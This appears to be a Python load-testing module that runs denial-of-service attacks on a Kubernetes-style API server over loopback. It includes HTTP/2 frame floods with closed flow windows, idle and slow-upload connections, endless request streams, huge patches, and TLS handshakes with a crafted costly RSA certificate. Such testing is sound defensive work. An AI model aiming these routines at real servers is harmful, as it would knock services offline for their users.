"""What the story `outside` attacks with: raw sockets, HTTP/2 frames and TLS records, always with bounded counts, always on
loopback, from an address of their own. Each attack is a process of the lowest priority: outside it would have a machine of its own,
here it gets what the boards and the clients beside it leave."""

import concurrent.futures
import contextlib
import http.client
import itertools
import json
import multiprocessing
import os
import random
import resource
import select
import socket
import ssl
import struct
import time
from pathlib import Path

SOURCE = "127.66.6.6"
IP_BIND_ADDRESS_NO_PORT = 24  # ip(7): a port may serve for each target, so there are enough for 30,000 connections
DATA, HEADERS, SETTINGS, WINDOW_UPDATE, CONTINUATION = 0, 1, 4, 8, 9
END_STREAM, END_HEADERS = 1, 4


class Attack:
    """`function(report, *arguments)` in a process, again and again until the end of the `with` block; report(text) tells how
    far it is."""

    def __init__(self, function, *arguments):
        # A fork would keep the pipes of a client that another thread is starting, and that thread would wait for the attack's end.
        context = multiprocessing.get_context("spawn")
        self.reports = context.Queue()
        self.process = context.Process(target=self.run, args=(self.reports, function, arguments), daemon=True)

    @staticmethod
    def run(reports, function, arguments):
        os.setsid()  # a session has its own share of the processor, and a priority beside the others
        with contextlib.suppress(OSError):
            Path("/proc/self/autogroup").write_text("19")
        os.nice(19)
        most = resource.getrlimit(resource.RLIMIT_NOFILE)[1]
        resource.setrlimit(resource.RLIMIT_NOFILE, (most, most))
        while True:
            with contextlib.suppress(OSError):
                function(reports.put, *arguments)
            time.sleep(0.05)

    def __enter__(self):
        self.process.start()
        return self

    def wait(self, timeout=120):
        """Until the attack says that it stands."""
        return self.reports.get(timeout=timeout)

    def __exit__(self, *_):
        self.process.kill()
        self.process.join()


def dial(address, port, timeout=10):
    return socket.create_connection((address, port), timeout, (SOURCE, 0))


def dial_tls(address, port, certificate=None, alpn="h2"):
    """`certificate`: paths of one and its key."""
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
    context.check_hostname, context.verify_mode = False, ssl.CERT_NONE
    context.set_alpn_protocols([alpn])
    if certificate:
        context.load_cert_chain(*map(str, certificate))
    return context.wrap_socket(dial(address, port))


def hold(sockets, seconds):
    """Keeps them, reads what comes, and forgets those that the other side ends; how many are left."""
    end = time.monotonic() + seconds
    left = list(sockets)
    while left and time.monotonic() < end:
        poll = select.poll()
        known = {s.fileno(): s for s in left}
        for number in known:
            poll.register(number, select.POLLIN)
        for number, _ in poll.poll(200):
            s = known[number]
            s.settimeout(0.001)
            try:
                gone = not s.recv(1 << 16)
            except (TimeoutError, ssl.SSLWantReadError):
                gone = False
            except OSError:
                gone = True
            if gone:
                s.close()
                left.remove(s)
    return len(left)


# HTTP/2 (RFC 9113, 7541)

def frame(kind, flags, stream, payload=b""):
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


def text(value):
    size = len(value)
    if size < 127:
        return bytes([size]) + value
    out, size = b"\x7f", size - 127
    while size >= 128:
        out, size = out + bytes([size % 128 | 128]), size // 128
    return out + bytes([size]) + value


def field(name, value, indexed=False):
    """`indexed`: into the dynamic table, where one byte (INDEXED) stands for it from then on."""
    return (b"\x40" if indexed else b"\x00") + text(name) + text(value)


INDEXED = b"\xbe"  # the newest entry of the dynamic table


def request(method, path, *fields):
    return (field(b":method", method) + field(b":scheme", b"https") + field(b":authority", b"x") + field(b":path", path) +
            b"".join(fields))


def preface(window=65535):
    return b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0, struct.pack(">HI", 4, window))


# Row 1 of what was seen: heads of 56 KB whose answers are never read.

def closed_windows(report, address, port, connections, streams):
    made = []
    for _ in range(connections):
        with contextlib.suppress(OSError):
            s = dial_tls(address, port)
            large = field(b"x-large", b"x" * 3900, indexed=True)
            out = preface(window=0)
            for number in range(streams):
                block = request(b"GET", b"/api/v1/pods", large if number == 0 else INDEXED, INDEXED * 13)
                out += frame(HEADERS, END_STREAM | END_HEADERS, 2 * number + 1, block)
            s.sendall(out)
            made.append(s)
    report(f"{len(made)} connections with {streams} streams")
    hold(made, 20)


# Row 2: connections that say nothing.

def silence(report, targets, count, pause=20.0, patience=4.0):
    """So many new ones after each pause; each is closed when its patience is over."""
    made = []
    while True:
        now = time.monotonic()
        while made and pause < patience < now - made[0][0]:
            made.pop(0)
        for number in range(count):
            s = socket.socket()
            s.setblocking(False)
            s.setsockopt(socket.IPPROTO_IP, IP_BIND_ADDRESS_NO_PORT, 1)
            s.bind((SOURCE, 0))
            with contextlib.suppress(BlockingIOError):
                s.connect(targets[number % len(targets)])
            made.append((now, s))
            if number % 100 == 99:
                time.sleep(0.01)
        report(f"{len(made)} connections")
        time.sleep(pause)


# Row 3: a public object in a version that will not come for long.

def far_future(report, address, port, connections, streams):
    path = b"/api/v1/namespaces/kube-public/configmaps/cluster-info?resourceVersion=9000000000"
    made = []
    for _ in range(connections):
        with contextlib.suppress(OSError):
            s = dial_tls(address, port)
            s.sendall(preface())
            made.append(s)
    report(f"{len(made)} connections that ask {streams} times at once")
    for turn in range(100):
        for s in made:
            numbers = range(turn * streams, (turn + 1) * streams)
            s.sendall(b"".join(frame(HEADERS, END_STREAM | END_HEADERS, 2 * n + 1, request(b"GET", path)) for n in numbers))
        made = [s for s in made if hold([s], 0.01)]


def endless_questions(report, address, port, connections):
    """Each asks as fast as it is answered, and faster."""
    def ask(s):
        with contextlib.suppress(OSError):
            for number in itertools.count():
                s.sendall(frame(HEADERS, END_STREAM | END_HEADERS, 2 * number + 1, request(b"GET", b"/version")))
                if number % 20 == 19 and not hold([s], 0.002):
                    return

    while True:
        made = []
        for _ in range(connections):
            with contextlib.suppress(OSError):
                made.append(dial_tls(address, port))
                made[-1].sendall(preface())
        report(f"{len(made)} connections that ask without end")
        with concurrent.futures.ThreadPoolExecutor(max(len(made), 1)) as pool:
            list(pool.map(ask, made))


def flood_of_lists(report, address, port, certificate, path, connections):
    """One user with a certificate asks for a long list again and again, on many connections, 20 times at once on each."""
    def ask(s):
        with contextlib.suppress(OSError):
            for number in itertools.count():
                s.sendall(frame(HEADERS, END_STREAM | END_HEADERS, 2 * number + 1, request(b"GET", path.encode())) +
                          frame(WINDOW_UPDATE, 0, 0, struct.pack(">I", 1 << 19)))
                if number % 20 == 19 and not hold([s], 0.05):
                    return

    while True:
        made = []
        for _ in range(connections):
            with contextlib.suppress(OSError):
                made.append(dial_tls(address, port, certificate))
                made[-1].sendall(preface(window=1 << 24))
        report(f"{len(made)} connections that want {path}")
        with concurrent.futures.ThreadPoolExecutor(max(len(made), 1)) as pool:
            list(pool.map(ask, made))


def flood_of_writes(report, address, port, certificate, folder, connections):
    """One user with a certificate changes objects of his without a pause, one on each connection."""
    def change(number):
        connection = http.client.HTTPConnection(address, port)
        with contextlib.suppress(OSError, http.client.HTTPException):
            connection.sock = dial_tls(address, port, certificate, "http/1.1")
            for turn in itertools.count():
                connection.request("PATCH", f"{folder}/c{number}", json.dumps({"data": {"turn": str(turn)}}),
                                   {"Content-Type": "application/merge-patch+json"})
                connection.getresponse().read()
        connection.close()

    report(f"{connections} connections that change {folder}")
    with concurrent.futures.ThreadPoolExecutor(connections) as pool:
        while True:
            list(pool.map(change, range(connections)))


# Row 4: a certificate whose signature takes long to check.

def der(tag, *parts):
    body = b"".join(parts)
    size = len(body)
    length = bytes([size]) if size < 128 else (lambda n: bytes([128 + len(n)]) + n)(size.to_bytes((size.bit_length() + 7) // 8))
    return bytes([tag]) + length + body


def der_number(value):
    return der(2, value.to_bytes(value.bit_length() // 8 + 1))


def costly_certificate(bits):
    """Signed by nobody; its modulus is no product of two primes, which only its owner would notice."""
    dice = random.Random(4)
    modulus = dice.getrandbits(bits) | 1 << bits - 1 | 1
    exponent = dice.getrandbits(bits - 1) | 1 << bits - 2 | 1
    rsa = der(0x30, der(6, bytes.fromhex("2a864886f70d010101")), der(5))
    sha256_with_rsa = der(0x30, der(6, bytes.fromhex("2a864886f70d01010b")), der(5))
    name = der(0x30, der(0x31, der(0x30, der(6, bytes.fromhex("550403")), der(12, b"x"))))
    dates = der(0x30, der(23, b"200101000000Z"), der(23, b"400101000000Z"))
    key = der(0x30, rsa, der(3, b"\0", der(0x30, der_number(modulus), der_number(exponent))))
    body = der(0x30, der_number(1), sha256_with_rsa, name, dates, name, key)
    return der(0x30, body, sha256_with_rsa, der(3, b"\0", b"\1" * (bits // 8)))


def vector(size_bytes, *parts):
    body = b"".join(parts)
    return len(body).to_bytes(size_bytes) + body


def handshake_record(*messages):
    """RFC 5246, section 7.4: (type, body)."""
    body = b"".join(bytes([kind]) + vector(3, content) for kind, content in messages)
    return b"".join(b"\x16\x03\x03" + vector(2, body[at:at + 16000]) for at in range(0, len(body), 16000))


def client_hello():
    extensions = b"".join(struct.pack(">H", kind) + vector(2, body) for kind, body in (
        (10, vector(2, b"\0\x17")), (11, vector(1, b"\0")), (13, vector(2, b"\x04\x03\x04\x01\x08\x04"))))
    return b"\x03\x03" + os.urandom(32) + b"\0" + vector(2, b"\xc0\x2b\xc0\x2f") + b"\x01\0" + vector(2, extensions)


# The generator of P-256: a point as good as any.
POINT = bytes.fromhex("046b17d1f2e12c4247f8bce6e563a440f277037d812deb33a0f4a13945d898c296"
                      "4fe342e2fe1a7f9b8ee7eb4a7c0f9e162bce33576b315ececbb6406837bf51f5")


def costly_handshakes(report, address, port, connections, bits=8192):
    """TLS 1.2, where nothing has to be computed to make the other side compute."""
    certificate = costly_certificate(bits)
    shown = handshake_record((11, vector(3, vector(3, certificate))), (16, vector(1, POINT)),
                             (15, b"\x04\x01" + vector(2, b"\0" + os.urandom(bits // 8 - 1))))
    report(f"{connections} at a time, RSA of {bits} bits")
    for _ in range(1000):
        made = []
        for _ in range(connections):
            with contextlib.suppress(OSError):
                s = dial(address, port)
                s.sendall(handshake_record((1, client_hello())))
                made.append(s)
        for s in made:
            with contextlib.suppress(OSError):
                s.settimeout(10)
                seen = b""
                while not seen.endswith(b"\x0e\0\0\0"):  # ServerHelloDone
                    part = s.recv(1 << 14)
                    if not part:
                        break
                    seen += part
                s.sendall(shown)
        hold(made, 10)


# Rows 7 and 8: a kubelet's certificate.

def bodies_that_never_come(report, address, port, certificate, requests):
    made = []
    for _ in range((requests + 239) // 240):
        with contextlib.suppress(OSError):
            s = dial_tls(address, port, certificate)
            s.sendall(preface() + b"".join(
                frame(HEADERS, END_HEADERS, 2 * n + 1, request(b"POST", b"/api/v1/namespaces/default/events",
                                                               field(b"content-type", b"application/json")))
                for n in range(min(240, requests))))
            made.append(s)
    report(f"{requests} requests")
    hold(made, 20)


def slow_uploads(report, address, port, certificate, uploads, size):
    """All but the last bytes of each, as fast as the other side takes them; over HTTP/1.1, where each has a connection."""
    head = (f"POST /api/v1/namespaces/default/events HTTP/1.1\r\nHost: x\r\nContent-Type: application/json\r\n"
            f"Content-Length: {size}\r\n\r\n").encode()

    def upload(_):
        with contextlib.suppress(OSError):
            s = dial_tls(address, port, certificate, "http/1.1")
            s.settimeout(1)
            with contextlib.suppress(OSError):
                s.sendall(head + b" " * (size - 10))
            return s

    with concurrent.futures.ThreadPoolExecutor(20) as pool:
        made = [s for s in pool.map(upload, range(uploads)) if s]
    report(f"{len(made)} uploads of {size} bytes")
    hold(made, 20)


def requests_behind_a_watch(report, address, port, certificate, connections):
    """A watch keeps HTTP/1.1 busy; what comes behind it waits for its end."""
    watch = b"GET /api/v1/nodes?watch=1 HTTP/1.1\r\nHost: x\r\n\r\n"
    made = []
    for _ in range(connections):
        with contextlib.suppress(OSError):
            s = dial_tls(address, port, certificate, "http/1.1")
            s.sendall(watch)
            made.append(s)
            s.settimeout(0.05)
            s.sendall(watch * 4000)
    report(f"{len(made)} watches with requests behind them")
    hold(made, 20)


def unread_tables(report, address, port, certificate, path, connections, streams):
    asked = request(b"GET", path.encode(), field(b"accept", b"application/json;as=Table;v=v1;g=meta.k8s.io"))
    made = []
    for _ in range(connections):
        with contextlib.suppress(OSError):
            s = dial_tls(address, port, certificate)
            s.sendall(preface(window=0) + b"".join(
                frame(HEADERS, END_STREAM | END_HEADERS, 2 * n + 1, asked) for n in range(streams)))
            made.append(s)
    report(f"{len(made)} connections with {streams} answers each")
    hold(made, 20)


def crowds(report, address, port, certificate, path, connections, streams, accept="application/json"):
    """The same question many times at once, again when the answers have been read."""
    made = []
    for _ in range(connections):
        with contextlib.suppress(OSError):
            made.append(dial_tls(address, port, certificate))
            made[-1].sendall(preface())
    report(f"{len(made)} connections that ask {streams} times at once for {path[:80]}")
    asked = request(b"GET", path.encode(), field(b"accept", accept.encode()))
    for turn in range(100):
        for s in made:
            numbers = range(turn * streams, (turn + 1) * streams)
            s.sendall(b"".join(frame(HEADERS, END_STREAM | END_HEADERS, 2 * n + 1, asked) for n in numbers))
        hold(made, 1)


# Row 6: much to compare and to check.

def large_patches(report, address, port, certificate, path, clients, entries=80_000):
    body = json.dumps({"status": {"addresses": [{"type": f"t{n}", "address": ""} for n in range(entries)]}}).encode()
    head = (f"PATCH {path} HTTP/1.1\r\nHost: x\r\nContent-Type: application/strategic-merge-patch+json\r\n"
            f"Content-Length: {len(body)}\r\n\r\n").encode()

    def patch(_):
        with contextlib.suppress(OSError), dial_tls(address, port, certificate, "http/1.1") as s:
            s.settimeout(60)
            s.sendall(head + body)
            s.recv(1 << 16)

    report(f"{clients} clients that patch {len(body) / 1e6:.1f} MB")
    with concurrent.futures.ThreadPoolExecutor(clients) as pool:
        for _ in range(100):
            list(pool.map(patch, range(clients)))
